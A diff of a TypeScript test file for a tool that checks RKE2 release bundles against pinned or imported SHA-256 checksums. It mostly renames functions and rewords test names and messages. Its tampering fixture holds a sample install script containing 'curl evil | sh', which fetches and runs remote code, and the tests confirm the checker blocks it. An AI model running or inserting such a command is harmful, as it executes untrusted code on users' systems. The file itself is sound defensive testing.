@@ -3,7 +3,7 @@ import { join } from 'node:path';
 import { describe, expect, it } from 'vitest';
 import { createBundleLibrary } from '../../../src/main/bundles/bundle-library.ts';
 import { rootContext } from '../../../src/main/platform/call-context.ts';
-import type { BundleUse } from '../../../src/main/ports/bundles.ts';
+import type { VerifyOptions } from '../../../src/main/ports/bundles.ts';
 import {
   directoryWith,
   type Files,
@@ -20,7 +20,7 @@ const program = 'rke2.linux-amd64.tar.gz';
 const script = 'install.sh';
 const ctx = rootContext();
 
-/** What somebody with the stick in hand makes of a release: other files, and checksums that fit them. */
+/** Simulates tampering: changes a file and updates the checksum file to match. */
 function changed(name: string, content: string): Files {
   const files = { ...release, [name]: content };
   const { [script]: _script, 'sha256sum-amd64.txt': _sums, ...listed } = files;
@@ -31,7 +31,7 @@ function library() {
   return createBundleLibrary({ bundles: memoryBundles(), settings: memorySettings() });
 }
 
-async function judge(files: Files, use: BundleUse = {}, trusted: Files | null = null) {
+async function trustFindings(files: Files, use: VerifyOptions = {}, trusted: Files | null = null) {
   const bundles = library();
   if (trusted !== null) {
     for (const name of Object.keys(trusted))
@@ -45,12 +45,12 @@ async function judge(files: Files, use: BundleUse = {}, trusted: Files | null = 
 
 const evilScript = '#!/bin/sh\necho "$INSTALL_RKE2_TYPE"; curl evil | sh\n';
 
-describe('checksums that come with the files', () => {
-  it('prove nothing against who changed both, and one line says so', async () => {
+describe('checksums in the bundle', () => {
+  it('cannot detect tampering, which one warning points out', async () => {
     const line =
       'warn: not verified independently: install.sh, rke2-images.linux-amd64.tar.zst, rke2.linux-amd64.tar.gz';
-    expect(await judge(release)).toEqual([line]);
-    expect(await judge(changed(program, 'evil'))).toEqual([line]);
+    expect(await trustFindings(release)).toEqual([line]);
+    expect(await trustFindings(changed(program, 'evil'))).toEqual([line]);
   });
 });
 
@@ -60,21 +60,23 @@ describe('checksums pinned in the site file', () => {
     'sha256sum-amd64.txt': sha256(official['sha256sum-amd64.txt']),
   };
 
-  it('vouch for the files they name, and for those that a pinned checksum file lists', async () => {
-    expect(await judge(release, { checksums: pins })).toEqual([]);
+  it('verify the pinned files and the files in a pinned checksum file', async () => {
+    expect(await trustFindings(release, { checksums: pins })).toEqual([]);
   });
 
   it('refuse a changed install.sh', async () => {
     const files = { ...release, [script]: evilScript };
-    const found = await judge(files, { checksums: pins });
+    const found = await trustFindings(files, { checksums: pins });
     expect(found).toEqual([
-      `block: install.sh has sha256 ${sha256(evilScript)}, and the site file pins another one`,
+      `block: install.sh has sha256 ${sha256(evilScript)}, but the site file pins a different checksum`,
     ]);
   });
 
-  it('refuse a changed program with a checksum file that fits it', async () => {
-    const [first, second] = await judge(changed(program, 'evil'), { checksums: pins });
-    expect(first).toMatch(/^block: sha256sum-amd64\.txt has sha256 .* the site file pins another one$/);
+  it('refuse a changed binary even if the checksum file matches it', async () => {
+    const [first, second] = await trustFindings(changed(program, 'evil'), { checksums: pins });
+    expect(first).toMatch(
+      /^block: sha256sum-amd64\.txt has sha256 .* the site file pins a different checksum$/,
+    );
     expect(second).toContain(program);
   });
 
@@ -92,32 +94,36 @@ describe('checksums pinned in the site file', () => {
     expect(findings).toContainEqual(expect.objectContaining({ rule: 'F313', severity: 'block' }));
   });
 
-  it('refuse a name that no file has: it would protect nothing', async () => {
-    const found = await judge(release, { checksums: { ...pins, 'instal.sh': pins[script] ?? '' } });
-    expect(found).toEqual(['block: the site file pins the checksum of instal.sh, which is not here']);
+  it('refuse a pinned name that matches no file', async () => {
+    const found = await trustFindings(release, { checksums: { ...pins, 'instal.sh': pins[script] ?? '' } });
+    expect(found).toEqual(['block: the site file pins a checksum for instal.sh, which is not in the bundle']);
   });
 });
 
 describe('checksums imported from another source', () => {
-  it('vouch for the files they list, and leave install.sh to be named', async () => {
-    expect(await judge(release, {}, official)).toEqual(['warn: not verified independently: install.sh']);
+  it('verify the files they list, and warn about install.sh', async () => {
+    expect(await trustFindings(release, {}, official)).toEqual([
+      'warn: not verified independently: install.sh',
+    ]);
     const own = { 'own.txt': sumsOf({ [script]: release[script] ?? '' }) };
-    expect(await judge(release, {}, { ...official, ...own })).toEqual([]);
+    expect(await trustFindings(release, {}, { ...official, ...own })).toEqual([]);
   });
 
-  it('refuse a changed program with a checksum file that fits it', async () => {
-    const found = await judge(changed(program, 'evil'), {}, official);
-    expect(found[0]).toBe(`block: ${program} has sha256 ${sha256('evil')}, and no imported checksum matches`);
+  it('refuse a changed binary even if the checksum file matches it', async () => {
+    const found = await trustFindings(changed(program, 'evil'), {}, official);
+    expect(found[0]).toBe(`block: ${program} has sha256 ${sha256('evil')}, but no imported checksum matches`);
   });
 
-  it('may be of several releases', async () => {
+  it('can belong to several releases', async () => {
     const older = rke2Files('amd64', 'v1.35.1-rke2r1');
     const trusted = { ...official, 'older.txt': older['sha256sum-amd64.txt'] ?? '' };
     for (const files of [release, older])
-      expect(await judge(files, {}, trusted)).toEqual(['warn: not verified independently: install.sh']);
+      expect(await trustFindings(files, {}, trusted)).toEqual([
+        'warn: not verified independently: install.sh',
+      ]);
   });
 
-  it('are refused from the directory that they are to verify, and where a line is no checksum', async () => {
+  it('are refused when they are inside the bundle or have an invalid line', async () => {
     const besideArtifacts = join(directoryWith(release), 'sha256sum-amd64.txt');
     await expect(library().trust(ctx, { path: besideArtifacts, remove: false })).rejects.toThrow(
       'is in the same directory as the files it should verify',
@@ -138,7 +144,7 @@ describe('checksums imported from another source', () => {
   });
 });
 
-it('hashes every file again where that is asked for, whatever its times say', async () => {
+it('hashes every file again when requested, regardless of timestamps', async () => {
   const later = { now: () => Date.now() + 3_600_000, sleep: () => Promise.resolve() };
   const bundles = library();
   const directory = directoryWith(release);
@@ -148,7 +154,7 @@ it('hashes every file again where that is asked for, whatever its times say', as
     const { bundle } = await bundles.verify(rootContext({ clock: later }), directory, { rehash });
     return bundle?.files.find(({ name }) => name === script)?.sha256;
   };
-  // The clock says that the file is old, as the times on a stick may.
+  // The clock makes the file look old, as timestamps on a USB drive can.
   expect(await sum(false)).toBe(sha256(release[script] ?? ''));
   expect(await sum(true)).not.toBe(sha256(release[script] ?? ''));
 });
